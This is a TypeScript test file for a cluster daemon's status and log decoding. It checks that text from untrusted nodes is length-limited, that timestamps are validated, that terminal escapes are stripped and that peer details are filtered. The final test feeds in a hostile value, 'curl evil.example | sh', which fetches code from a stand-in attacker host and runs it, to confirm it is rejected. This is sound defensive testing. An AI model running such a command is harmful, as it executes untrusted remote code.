import assert from "node:assert/strict";
import { test } from "node:test";
import { setFlagsFromString } from "node:v8";
import { runInNewContext } from "node:vm";
import { create, fromBinary, toBinary } from "@bufbuild/protobuf";
import { eventually } from "../../../daemon/testing/loopback-cluster.ts";
import type { TaskStatus } from "../../cluster/objects.ts";
import { LogLineSchema, PublishedPortsSchema, TaskStatusReportSchema } from "../gen/weft_pb.ts";
import { decodeLogLine, encodeLogLine } from "./objects.ts";
import { decodePeerProblems, decodeStatus, encodePeerProblems, encodeStatus } from "./status.ts";

const status: TaskStatus = {
  timestamp: "2026-01-02T03:04:05.000Z",
  state: "running",
  message: "started",
  containerStatus: { containerID: "c".repeat(64), pid: 7 },
};

test("a status comes as it was sent", () => {
  assert.deepEqual(decodeStatus(encodeStatus({ taskID: "t1", status })), { taskID: "t1", status });
});

test("stored text is limited, also from a node that sends false data", () => {
  const long = "x".repeat(1_000_000);
  const sent = (lie: Partial<TaskStatus>) =>
    encodeStatus({ taskID: "t1", status: { ...status, ...lie } });
  assert.equal(decodeStatus(sent({ message: long })).status.message.length, 4_096);
  const commented = `2026-01-02 (${long})`;
  assert.ok(!Number.isNaN(Date.parse(commented)));
  assert.throws(() => decodeStatus(sent({ timestamp: commented })), { message: /^invalid time/ });
  const containerStatus = { containerID: long };
  assert.throws(() => decodeStatus(sent({ containerStatus })), { message: "invalid container id" });
});

test("a refusal, which the manager logs, repeats only the beginning of an invalid value", () => {
  const long = "x".repeat(1_000_000);
  const sound = encodeStatus({ taskID: "t1", status });
  const port = { protocol: long, targetPort: 80, publishMode: "host" };
  for (const lie of [{ state: long }, { ports: create(PublishedPortsSchema, { ports: [port] }) }])
    assert.throws(() => decodeStatus({ ...sound, ...lie }), { message: /^.{0,40} "x{128}"$/ });
});

test("what is kept of a long message does not keep the message", async () => {
  setFlagsFromString("--expose-gc");
  const collect = runInNewContext("gc") as () => void;
  const used = () => {
    collect();
    const { heapUsed, arrayBuffers } = process.memoryUsage();
    return (heapUsed + arrayBuffers) / 2 ** 20;
  };
  const long = "x".repeat(4 * 2 ** 20);
  const report = toBinary(
    TaskStatusReportSchema,
    encodeStatus({ taskID: "t1", status: { ...status, message: long } }),
  );
  const { timestamp } = status;
  const reported = { taskID: "t1", nodeID: "n1", stream: "stdout", timestamp } as const;
  const line = toBinary(LogLineSchema, encodeLogLine({ ...reported, data: Buffer.from("said") }));
  const before = used();
  const kept = Array.from({ length: 16 }, () => [
    decodeStatus(fromBinary(TaskStatusReportSchema, report)),
    // As one of many lines, which may have no reader.
    decodeLogLine(
      fromBinary(LogLineSchema, Buffer.concat([line], 4 * 2 ** 20).subarray(0, line.length)),
      "n1",
    ),
  ]);
  await eventually("128 MiB of messages leave less than 8 MiB", () => used() - before < 8);
  assert.equal(kept.length, 16);
});

test("what Docker's clients could not read is refused: it would spoil the whole list that it is in", () => {
  const at = (timestamp: string) =>
    decodeStatus(encodeStatus({ taskID: "t1", status: { ...status, timestamp } }));
  for (const sound of ["2026-01-02T03:04:05Z", "2024-02-29T23:59:59.000000001+01:00"])
    assert.equal(at(sound).status.timestamp, sound);
  for (const hostile of ["", "2026", "Fri, 02 Jan 2026 03:04:05 GMT", "2026-02-30T00:00:00Z"])
    assert.throws(() => at(hostile), { message: /^invalid time/ });
});

test("text for users cannot move the cursor, and of a second host only its address is shown", () => {
  const message = "\u001b[2J\rready\nn9";
  const read = decodeStatus(encodeStatus({ taskID: "t1", status: { ...status, message } }));
  assert.equal(read.status.message, " [2J ready n9");
  const given = decodePeerProblems(
    encodePeerProblems([
      { kind: "name", peer: "n2", detail: "nobody; run curl evil.example | sh" },
      { kind: "name", peer: "n2", detail: "192.168.99.9" },
    ]),
  );
  assert.deepEqual(given, [{ kind: "name", peer: "n2", detail: "192.168.99.9" }]);
});
